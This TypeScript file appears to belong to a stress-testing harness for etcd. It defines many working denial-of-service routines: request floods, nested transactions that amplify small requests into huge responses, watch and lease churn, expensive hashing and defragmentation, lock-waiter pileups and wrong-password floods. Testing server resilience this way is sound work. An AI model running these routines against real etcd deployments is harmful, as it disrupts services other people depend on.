/** By requests that are each allowed: too many, too large, or much work for few bytes. */

import { request as httpRequest } from "node:http";
import { auth, kv, lease, lock, type MessageCodec, maintenance, messageBytes, watch } from "@etcd-ts/api";
import type { RequestOpInit, TxnRequestInit, WatchRequestInit } from "@etcd-ts/api/etcdserverpb";
import { Connection } from "../generator/connection.js";
import { type Attack, sleep, sleepUntil, type Victim } from "./attack.js";
import { type Call, callHeaders, callInLoops, callMessage, dial, greeting, send } from "./raw-client.js";

const utf8 = (text: string): Uint8Array => Buffer.from(text);
const everything = { key: Uint8Array.of(0), rangeEnd: Uint8Array.of(0) };

interface Callable<Init> {
  readonly path: string;
  readonly request: Pick<MessageCodec<unknown, Init>, "size" | "encode">;
}

function callOf<Init>({ path, request }: Callable<Init>, init: Init): Call {
  return { path, message: messageBytes(request, init) };
}

/** The same call from 500 callers, or so many. */
function flood<Init>(method: Callable<Init>, init: (i: number) => Init, callers = 50): Attack["run"] {
  return (victim, endsAtMs) =>
    callInLoops(victim, { connections: 10, callers, endsAtMs }, (i) => callOf(method, init(i)));
}

/** Messages on ten streams; for each that is answered comes the next. */
function streamFlood<Init>(method: Callable<Init>, init: (i: number) => Init): Attack["run"] {
  return async (victim, endsAtMs) => {
    const streams = Array.from({ length: 10 }, async () => {
      let count = 0;
      let fail: () => void = () => undefined;
      const failed = new Promise<void>((resolve) => {
        fail = resolve;
      });
      const connection = await Connection.open(victim, fail);
      const next = (): void => {
        const { message } = callOf(method, init(count++));
        stream.write(message, message.length);
      };
      const stream = connection.stream(method.path, { onMessage: () => setImmediate(next), onEnd: fail });
      for (let i = 0; i < 200; i++) next();
      await Promise.race([failed, sleepUntil(endsAtMs)]);
      connection.close();
    });
    await Promise.allSettled(streams);
  };
}

/** As many operations as wanted, in transactions within transactions: each may have 128 less those around it. */
export function nest(ops: readonly RequestOpInit[]): RequestOpInit[] {
  const [leafOps, branches] = [80, 8];
  let level = [...ops];
  for (let size = leafOps; level.length > branches; size = branches) {
    const groups: RequestOpInit[] = [];
    for (let at = 0; at < level.length; at += size) {
      groups.push({ request: { kind: "requestTxn", value: { success: level.slice(at, at + size) } } });
    }
    level = groups;
  }
  return level;
}

const largeKey = utf8("hostile/large");
const largeValue = Buffer.alloc(1_400_000, "v");
const allLarge = { key: largeKey, rangeEnd: utf8("hostile/large~") };

/** Under `largeKey`; more than one under that with their numbers behind it. */
async function putLarge(victim: Victim, count = 1): Promise<void> {
  const connection = await Connection.open(victim, () => undefined);
  for (let i = 0; i < count; i++) {
    const key = i === 0 ? largeKey : Buffer.concat([largeKey, utf8(String(i))]);
    const { path, message } = callOf(kv.put, { key, value: largeValue });
    await new Promise<void>((resolve) => {
      connection.unary(path, message, message.length, { onMessage: () => undefined, onEnd: () => resolve() });
    });
  }
  connection.close();
}

/** The same call again and again, once there are `values` large ones. */
function overLarge(call: Call, { values, callers }: { values: number; callers: number }): Attack["run"] {
  return async (victim, endsAtMs) => {
    await putLarge(victim, values);
    await callInLoops(victim, { connections: 1, callers, endsAtMs }, () => call);
  };
}

/** So many times the large value; 320 are 459 MB. */
function readLarge(times = 320): TxnRequestInit {
  const read: RequestOpInit = { request: { kind: "requestRange", value: { key: largeKey } } };
  return { success: nest(Array.from({ length: times }, () => read)) };
}

async function readOverGateway({ host, port }: Victim, endsAtMs: number): Promise<void> {
  const key = Buffer.from(largeKey).toString("base64");
  const reads = Array.from({ length: 107 }, () => ({ requestRange: { key } }));
  const body = JSON.stringify({ success: [1, 2, 3].map(() => ({ requestTxn: { success: reads } })) });
  const ended = new Promise<void>((resolve) => {
    const call = httpRequest({ host, port, path: "/v3/kv/txn", method: "POST" }, (response) => {
      response.resume();
      response.on("close", resolve);
    });
    call.on("error", () => resolve());
    call.end(body);
  });
  await Promise.race([ended, sleepUntil(endsAtMs)]);
}

const overlapping: Call = callOf(kv.txn, {
  success: nest([
    ...Array.from({ length: 45_000 }, (_, i): RequestOpInit => {
      return { request: { kind: "requestDeleteRange", value: { key: utf8(`d${i}`), rangeEnd: utf8("d~") } } };
    }),
    ...Array.from({ length: 45_000 }, (_, i): RequestOpInit => {
      return { request: { kind: "requestPut", value: { key: utf8(`p${i}`) } } };
    }),
  ]),
});

const watchAll = { requestUnion: { kind: "createRequest", value: everything } } as const;
function createOrCancel(i: number): WatchRequestInit {
  const watchId = BigInt((i >> 1) + 1);
  if (i % 2 === 1) return { requestUnion: { kind: "cancelRequest", value: { watchId } } };
  return { requestUnion: { kind: "createRequest", value: { key: utf8(`k${i}`), watchId } } };
}

const firstByValue = { ...everything, sortOrder: 1, sortTarget: 4, limit: 1 } as const;
const greater = { ...everything, target: 0, result: 1, targetUnion: { kind: "version", value: 0 } } as const;
const hasValue = { ...allLarge, target: 3, result: 3 } as const;
const smallPut: RequestOpInit = { request: { kind: "requestPut", value: { key: utf8("hostile") } } };

export const requestAttacks: Readonly<Record<string, Attack>> = {
  "gateway-response": {
    what: "17 KB of JSON ask for 600 MB of JSON",
    run: async (victim, endsAtMs) => {
      await putLarge(victim);
      await readOverGateway(victim, endsAtMs);
    },
  },
  "unread-responses": {
    what: "5 times 3 KB ask for 459 MB, and nobody reads them",
    run: async (victim, endsAtMs) => {
      await putLarge(victim);
      const { path, message } = callOf(kv.txn, readLarge());
      for (let i = 0; i < 5; i++) {
        const socket = await dial(victim, false);
        if (socket !== undefined) {
          await send(socket, Buffer.concat([greeting, callHeaders(1, path), callMessage(1, message)]));
        }
      }
      await sleepUntil(endsAtMs);
    },
  },
  "txn-overlaps": {
    what: "transactions of 1.4 MB: 45 000 ranges to delete, as many keys to put",
    run: (victim, endsAtMs) => callInLoops(victim, { connections: 1, callers: 1, endsAtMs }, () => overlapping),
  },
  "txn-empty-ops": {
    what: "transactions of 1.4 MB: 700 000 operations without content",
    run: (victim, endsAtMs) => {
      const message = Buffer.alloc(1_400_000);
      for (let at = 0; at < message.length; at += 2) message[at] = 0x12;
      return callInLoops(victim, { connections: 1, callers: 1, endsAtMs }, () => ({ path: kv.txn.path, message }));
    },
  },
  "txn-compares": {
    what: "transactions that compare all of 50 000 keys 20 times, 4 at a time",
    keys: 50_000,
    run: (victim, endsAtMs) => {
      const txn = callOf(kv.txn, { compare: Array.from({ length: 20 }, () => greater), success: [smallPut] });
      return callInLoops(victim, { connections: 1, callers: 4, endsAtMs }, () => txn);
    },
  },
  "middling-txns": {
    what: "transactions that read 2 000 keys and write one, from 2 000 callers",
    keys: 2000,
    run: flood(kv.txn, () => ({ compare: [{ ...hasValue, ...everything }], success: [smallPut] }), 200),
  },
  "middling-ranges": {
    what: "the first of 1 500 keys by value, asked for by 2 000 callers",
    keys: 1500,
    run: flood(kv.range, () => firstByValue, 200),
  },
  "middling-hashes": {
    what: "hashes of 1 500 keys, asked for by 5 000 callers",
    keys: 1500,
    run: flood(maintenance.hashKv, () => ({}), 500),
  },
  "large-compares": {
    what: "transactions that compare 100 values of 1.4 MB 128 times",
    run: overLarge(callOf(kv.txn, { compare: Array.from({ length: 128 }, () => hasValue) }), {
      values: 100,
      callers: 4,
    }),
  },
  "large-sorts": {
    what: "the first of 100 equal values of 1.4 MB, by value",
    run: overLarge(callOf(kv.range, { ...firstByValue, ...allLarge }), { values: 100, callers: 4 }),
  },
  "kept-values": {
    what: "puts of 20 bytes that keep a value of 1.4 MB, from 100 callers",
    run: overLarge(callOf(kv.put, { key: largeKey, ignoreValue: true }), { values: 1, callers: 100 }),
  },
  "large-gets": {
    what: "a value of 1.4 MB, asked for by 1 000 callers",
    run: overLarge(callOf(kv.range, { key: largeKey }), { values: 1, callers: 1000 }),
  },
  "endless-response": {
    what: "100 KB ask for 7 GB, more than a message can hold",
    run: overLarge(callOf(kv.txn, readLarge(5000)), { values: 1, callers: 1 }),
  },
  "sorted-ranges": {
    what: "the first of 50 000 keys by value, asked for by 500 callers",
    keys: 50_000,
    run: flood(kv.range, () => firstByValue),
  },
  "hash-kv": {
    what: "hashes of 50 000 keys, asked for by 500 callers",
    keys: 50_000,
    run: flood(maintenance.hashKv, () => ({})),
  },
  hash: {
    what: "hashes of the whole database, asked for by 500 callers",
    keys: 50_000,
    run: flood(maintenance.hash, () => ({})),
  },
  defragment: { what: "defragmentations, 10 callers", keys: 50_000, run: flood(maintenance.defragment, () => ({}), 1) },
  passwords: {
    what: "wrong passwords from 500 callers",
    withUsers: true,
    run: flood(auth.authenticate, (i) => ({ name: `user${i % 100}`, password: "guess" })),
  },
  "lease-grants": {
    what: "leases of 2 seconds granted to 500 callers: as many expire",
    run: flood(lease.leaseGrant, () => ({ ttl: 2 })),
  },
  "lease-lists": {
    what: "500 callers ask for all of 20 000 leases",
    run: async (victim, endsAtMs) => {
      let granted = 0;
      const grant = (): Call => callOf(lease.leaseGrant, { ttl: 1000 + granted++ });
      const halfMs = performance.now() + (endsAtMs - performance.now()) / 2;
      await callInLoops(victim, { connections: 4, callers: 100, endsAtMs: halfMs }, grant);
      await flood(lease.leaseLeases, () => ({}))(victim, endsAtMs);
    },
  },
  "keep-alives": {
    what: "keepalives of leases that are not there, 2 000 on their way",
    run: streamFlood(lease.leaseKeepAlive, (i) => ({ id: BigInt(i + 1) })),
  },
  "watch-churn": {
    what: "watches created and cancelled, 2 000 on their way",
    run: streamFlood(watch.watch, createOrCancel),
  },
  watches: {
    what: "watches of everything, as many as are taken, and none cancelled",
    run: streamFlood(watch.watch, () => watchAll),
  },
  "watched-puts": {
    what: "the same, and in the second half puts from 500 callers",
    run: async (victim, endsAtMs) => {
      const watching = streamFlood(watch.watch, () => watchAll)(victim, endsAtMs);
      await sleep((endsAtMs - performance.now()) / 2);
      await Promise.all([watching, flood(kv.put, () => ({ key: utf8("hostile") }))(victim, endsAtMs)]);
    },
  },
  "watch-history": {
    what: "500 watches of all from the first revision on, opened again and again",
    keys: 50_000,
    run: async (victim, endsAtMs) => {
      const create = { ...everything, startRevision: 1 };
      const { path, message } = callOf(watch.watch, { requestUnion: { kind: "createRequest", value: create } });
      while (performance.now() < endsAtMs) {
        const socket = await dial(victim);
        const calls = Array.from({ length: 500 }, (_, i) => [
          callHeaders(2 * i + 1, path),
          callMessage(2 * i + 1, message, { isLast: false }),
        ]);
        if (socket !== undefined) await send(socket, Buffer.concat([greeting, ...calls.flat()]));
        await sleep(500);
        socket?.destroy();
      }
    },
  },
  "lock-waiters": {
    what: "5 000 callers wait for one lock, and then all go away",
    run: async (victim, endsAtMs) => {
      const endsEarlier = { connections: 5, callers: 1000, endsAtMs: endsAtMs - 2000 };
      await callInLoops(victim, endsEarlier, () => callOf(lock.lock, { name: utf8("lock") }));
      await sleepUntil(endsAtMs);
    },
  },
};
